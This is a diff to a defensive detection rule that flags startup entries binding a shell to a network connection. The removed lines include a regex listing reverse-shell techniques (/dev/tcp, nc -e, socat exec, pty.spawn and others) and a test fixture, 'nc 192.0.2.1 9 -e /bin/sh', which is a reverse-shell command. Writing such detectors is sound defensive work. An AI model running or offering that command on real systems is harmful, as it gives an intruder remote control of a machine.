@@ -5,9 +5,8 @@ technique: T1059.004
 why: The command ties a shell to a network connection.
 table: startup
 where: >-
-  provenance != "packaged" && copy_of == null && added != false
-  && text.matches(r'/dev/(tcp|udp)/|\b(nc|ncat|netcat)\b.* (-[a-z]*[ec]|--(sh-)?exec) |\bsocat\b.*(?i:exec|system):|\bmkfifo\b.*\b(nc|ncat|openssl|telnet)\b|\bpty\.spawn|\bfsockopen\b|(?i:socket).*(dup2|/bin/(ba)?sh)')
+  behaviour.exists(one, one in ["remote_shell", "runs_request"])
 identity: [path, text]
 remove: true
-fires: {text: "nc 192.0.2.1 9 -e /bin/sh"}
-passes: {text: "nc -z db 5432"}
+fires: {behaviour: [remote_shell]}
+passes: {behaviour: [calls_address]}
